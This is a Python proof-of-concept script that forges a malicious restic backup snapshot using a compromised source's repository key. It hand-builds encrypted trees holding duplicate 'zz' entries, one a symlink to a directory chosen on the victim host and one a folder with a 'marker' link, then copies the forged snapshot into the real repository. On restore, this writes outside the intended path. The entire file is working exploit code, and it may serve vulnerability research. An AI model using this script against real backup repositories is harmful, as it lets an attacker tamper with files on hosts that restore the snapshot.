"""Pushes a snapshot that `restic backup` would never make, as a hacked source can with its key.

Arguments: the snapshot's tag, a directory of the host that will restore it, and the only folder in the snapshot.
Further arguments name links to /dev/null that the folder also gets. restic's variables name the repository.
The folder has two entries named `zz`: a link to that directory, and a folder that contains the link `marker`.
The format is in restic.readthedocs.io, "References".
"""

import hashlib
import json
import os
import subprocess
import sys
import tempfile
from base64 import b64decode
from datetime import datetime, timezone
from pathlib import Path

tag, victim, path, *names = sys.argv[1:]
repository = Path(tempfile.mkdtemp())


def run(*command, data=b""):
    return subprocess.run(command, input=data, stdout=subprocess.PIPE, check=True).stdout


def seal(plain):
    """Encrypts with AES-256 in counter mode, and signs with Poly1305-AES."""
    nonce = os.urandom(16)
    cipher = run("openssl", "enc", "-aes-256-ctr", "-K", b64decode(keys["encrypt"]).hex(), "-iv", nonce.hex(), data=plain)
    pad = run("openssl", "enc", "-aes-128-ecb", "-nopad", "-K", b64decode(keys["mac"]["k"]).hex(), data=nonce)
    key = b64decode(keys["mac"]["r"]) + pad
    return nonce + cipher + run("openssl", "mac", "-binary", "-macopt", f"hexkey:{key.hex()}", "poly1305", data=cipher)


def store(folder, content):
    name = hashlib.sha256(content).hexdigest()
    (repository / folder / (name[:2] if folder == "data" else "") / name).write_bytes(content)


def store_tree(*nodes):
    """Returns the ID of a tree with these entries, which gets a pack of its own."""
    tree = json.dumps({"nodes": nodes}).encode()
    blob, digest = seal(tree), hashlib.sha256(tree).digest()
    header = seal(b"\x01" + len(blob).to_bytes(4, "little") + digest)
    store("data", blob + header + len(header).to_bytes(4, "little"))
    return digest.hex()


def folder(name, *nodes):
    return {"name": name, "type": "dir", "mode": 1 << 31 | 0o755, "subtree": store_tree(*nodes)}


def link(name, target):
    return {"name": name, "type": "symlink", "mode": 1 << 27 | 0o777, "linktarget": target}


run("restic", "-r", repository, "init", "--repository-version", "1")
keys = json.loads(run("restic", "-r", repository, "--quiet", "cat", "masterkey"))
entries = [link(name, "/dev/null") for name in names] + [link("zz", victim), folder("zz", link("marker", "/hacked"))]
for name in reversed(path.split("/")):
    entries = [folder(name, *entries)]
root = store_tree(*entries)
snapshot = {"time": datetime.now(timezone.utc).isoformat(), "tree": root, "paths": ["/software"], "tags": [tag]}
store("snapshots", seal(json.dumps(snapshot).encode()))
run("restic", "-r", repository, "--no-cache", "repair", "index")
os.environ["RESTIC_FROM_PASSWORD"] = os.environ["RESTIC_PASSWORD"]
run("restic", "--no-cache", "copy", "--from-repo", repository)
